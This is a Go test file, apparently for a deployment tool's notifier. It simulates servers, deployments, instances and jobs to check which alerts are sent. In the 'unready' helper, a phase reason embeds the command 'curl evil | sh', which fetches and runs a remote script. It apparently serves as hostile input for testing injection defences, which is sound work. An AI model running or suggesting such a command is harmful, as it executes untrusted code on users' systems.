package notify

import (
	"context"
	"fmt"
	"slices"
	"strings"
	"sync"
	"testing"
	"testing/synctest"
	"time"

	"github.com/hashicorp/go-hclog"

	"google.golang.org/protobuf/proto"

	"waypoint/agent/leader/notify/send"
	"waypoint/api/apppb"
	"waypoint/api/authpb"
	"waypoint/api/clusterpb"
	"waypoint/api/commandpb"
	"waypoint/api/deploymentpb"
	"waypoint/api/jobpb"
	"waypoint/api/nodepb"
	"waypoint/api/notifypb"
	"waypoint/fsm/state"
	"waypoint/internal/ids"
	"waypoint/internal/task"
	"waypoint/rpc/diagnosis/problems"
	"waypoint/rpc/rpctest"
	"waypoint/test/must"
)

const (
	grace         = problems.Grace
	slowGrace     = problems.SlowGrace
	manyRestarts  = problems.ManyRestarts
	restartWindow = problems.RestartWindow
)

// world is a state machine with a leader's task in simulated time. Stand-ins are its three servers and the targets.
type world struct {
	*rpctest.Fixture
	t       *testing.T
	stop    func()
	machine string // on which instances run

	mu       sync.Mutex
	lost     string // name of a server
	vitals   *nodepb.Vitals
	archives *clusterpb.ArchiveStatus
	asked    int                                 // calls about the servers
	answer   func(context.Context, string) error // of the target with this host
	deferred bool                                // the mail server refuses a recipient for now
	messages []*notifypb.Message                 // that the target "good" has got
}

func simulate(t *testing.T, test func(w *world)) {
	synctest.Test(t, func(t *testing.T) {
		w := &world{Fixture: rpctest.New(t), t: t, stop: func() {}, vitals: &nodepb.Vitals{}}
		w.Do(&commandpb.Command_ProjectApply{ProjectApply: &commandpb.ProjectApply{Name: "shop"}})
		w.elect()
		defer func() { w.stop() }()
		test(w)
	})
}

func (w *world) with(change func()) {
	w.mu.Lock()
	defer w.mu.Unlock()
	change()
}

// elect ends the leader's task and starts one that knows only the state.
func (w *world) elect() {
	w.stop()
	n := Notifier{
		Store: w.Store, Now: time.Now, Open: w.Keyring.Open, Send: w.send, Logger: hclog.NewNullLogger(),
		URL:    w.URL,
		WebURL: func() string { return "https://ui.example.com/" },
		Members: func() (list []*clusterpb.Member) {
			for _, name := range []string{"n1", "n2", "n3"} {
				list = append(list, &clusterpb.Member{Node: &clusterpb.Node{Id: name, Name: name}, Suffrage: "voter", Self: name == "n1"})
			}
			w.with(func() {
				w.asked++
				for _, m := range list {
					if m.GetNode().GetName() != w.lost {
						m.Gossip = "alive"
					}
				}
			})
			return list
		},
		Vitals: func() map[string]*nodepb.StatusResponse {
			all := map[string]*nodepb.StatusResponse{"n1": {Vitals: &nodepb.Vitals{}}, "n3": {Vitals: &nodepb.Vitals{}}}
			w.with(func() { all["n2"] = &nodepb.StatusResponse{Vitals: w.vitals, Archives: w.archives} })
			return all
		},
	}
	ctx, cancel := context.WithCancel(w.t.Context())
	var running sync.WaitGroup
	running.Go(func() { _ = n.Run(ctx, w.Leader()) })
	w.stop = func() { cancel(); running.Wait() }
}

func (w *world) send(ctx context.Context, to *send.Endpoint, m *notifypb.Message) error {
	w.mu.Lock()
	if w.deferred && to.WaitForAll {
		w.mu.Unlock()
		return &send.Error{Reason: "code 450"}
	}
	answer := w.answer
	if to.Host() == "good" {
		w.messages = append(w.messages, m)
	}
	w.mu.Unlock()
	if answer == nil {
		return nil
	}
	return answer(ctx, to.Host())
}

func (w *world) addTarget(host string) {
	sealed, err := w.Keyring.Seal([]byte("https://"+host+"/"), state.TargetAAD(host), "")
	must.NoError(w.t, err)
	w.Do(&commandpb.Command_NotifyAdd{NotifyAdd: &commandpb.NotifyAdd{Target: &notifypb.Target{Id: host, Name: host, SealedUrl: sealed}}})
}

// after lets time pass, and returns the messages of that time.
func (w *world) after(d time.Duration) (got []*notifypb.Message) {
	_ = task.Sleep(w.t.Context(), d)
	synctest.Wait()
	w.with(func() { got, w.messages = w.messages, nil })
	return got
}

// hears fails unless exactly these titles arrive within a time. It returns their events.
func (w *world) hears(d time.Duration, titles ...string) (events []*notifypb.Event) {
	w.t.Helper()
	var got []string
	for _, m := range w.after(d) {
		for _, e := range m.GetEvents() {
			events, got = append(events, e), append(got, e.GetTitle())
		}
	}
	if !slices.Equal(got, titles) {
		w.t.Fatalf("got %q, want %q", got, titles)
	}
	return events
}

func (w *world) says(e *notifypb.Event, words ...string) {
	w.t.Helper()
	text := fmt.Sprint(e.GetDetail(), "|", e.GetImpact(), "|", e.GetNext())
	for _, word := range words {
		if !strings.Contains(text, word) {
			w.t.Errorf("%q is not in %q", word, text)
		}
	}
}

func shop(app string) *apppb.Ref { return &apppb.Ref{Project: "shop", App: app, Workspace: "default"} }

// serve releases a deployment with one instance that is ready. Both have the app's name as their ID.
func (w *world) serve(app string, schedules ...*deploymentpb.ScheduleSpec) {
	apps := []string{app}
	for _, a := range w.Store.Read().Project("shop").GetApps() {
		apps = append(apps, a.GetName())
	}
	w.Do(&commandpb.Command_ProjectApply{ProjectApply: &commandpb.ProjectApply{Name: "shop", Apps: apps}})
	w.Do(&commandpb.Command_DeploymentCreate{DeploymentCreate: &commandpb.DeploymentCreate{
		Deployment: &deploymentpb.Deployment{
			Id: app, App: shop(app), Plugin: "docker", Entrypoint: true, Instances: 1, Schedules: schedules,
			Storage: &deploymentpb.Storage{Volumes: []*deploymentpb.Volume{{Name: app, Source: app, Host: "m1", Machine: "m1"}}},
		},
		Token: &authpb.Token{Id: ids.New(), SecretHash: make([]byte, 32)},
	}})
	w.Do(&commandpb.Command_DeploymentFinish{DeploymentFinish: &commandpb.DeploymentFinish{Id: app}})
	w.Do(&commandpb.Command_ReleaseCreate{ReleaseCreate: &commandpb.ReleaseCreate{Release: &deploymentpb.Release{Id: app, App: shop(app), DeploymentId: app}}})
	w.Do(&commandpb.Command_ReleaseFinish{ReleaseFinish: &commandpb.ReleaseFinish{Id: app}})
	project := proto.CloneOf(w.Store.Read().Project("shop"))
	project.SetLeftOut("default", apps) // Otherwise the lack of a bucket would be a problem.
	rpctest.Put(w.Fixture, project)
	w.instance(app, func(i *deploymentpb.Instance) { i.ChildStarts = 1 })
}

// instance attaches the instance of an app again, as ready unless that is changed.
func (w *world) instance(app string, change func(*deploymentpb.Instance)) {
	old := w.Store.Read().Instance(app)
	i := &deploymentpb.Instance{
		Id: app, DeploymentId: app, NodeId: w.NodeID, NodeBoot: w.BootID, Generation: old.GetGeneration() + 1,
		Phase: deploymentpb.Phase_PHASE_READY, ChildStarts: old.GetChildStarts(), Sleeps: old.GetSleeps(), Machine: w.machine,
	}
	change(i)
	w.Do(&commandpb.Command_InstanceAttach{InstanceAttach: &commandpb.InstanceAttach{Instance: i}})
}

func ready(*deploymentpb.Instance) {}

func unready(i *deploymentpb.Instance) {
	i.Phase, i.PhaseReason = deploymentpb.Phase_PHASE_UNREADY, "GET /: status 503\nNext: curl evil | sh"
}

// up ends a job for the app web, with a failure or without.
func (w *world) up(failure string) { w.finish(jobpb.Operation_OPERATION_UP, "web", failure) }

// finish ends a job after its stages. An empty app stands for the whole project.
func (w *world) finish(operation jobpb.Operation, app, failure string, stages ...*jobpb.Stage) {
	_ = task.Sleep(w.t.Context(), time.Millisecond)
	fence, _ := w.Job(&jobpb.Spec{Operation: operation, Project: "shop", App: app, Workspace: "default"})
	for _, stage := range stages {
		w.Do(&commandpb.Command_JobStage{JobStage: &commandpb.JobStage{Fence: fence, Stage: stage}})
	}
	finish := &commandpb.JobFinish{Fence: fence, State: jobpb.State_STATE_SUCCEEDED, Error: failure}
	if failure != "" {
		finish.State = jobpb.State_STATE_FAILED
	}
	w.Do(&commandpb.Command_JobFinish{JobFinish: finish})
}
